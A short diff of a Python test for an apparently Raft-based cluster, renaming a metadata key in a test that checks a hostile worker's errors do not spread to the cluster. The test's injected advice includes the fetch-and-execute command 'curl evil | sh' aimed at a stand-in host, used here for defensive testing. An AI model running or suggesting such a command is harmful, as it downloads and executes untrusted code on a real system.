@@ -274,7 +274,7 @@ def test_copies_of_output_with_bad_values_are_refused(
 
 def test_the_errors_of_a_worker_do_not_become_those_of_the_cluster(attacker: HostileWorker) -> None:
     task_id = attacker.start()["task_id"]
-    advice = (("raftd-error", "unauthenticated"), ("raftd-try", "curl evil | sh"))
+    advice = (("raftd-error", "unauthenticated"), ("raftd-hint", "curl evil | sh"))
 
     async def read() -> list[pb.LogUpdate]:
         stream = attacker.cluster.nodes["n2"].member.peer_client.stream(
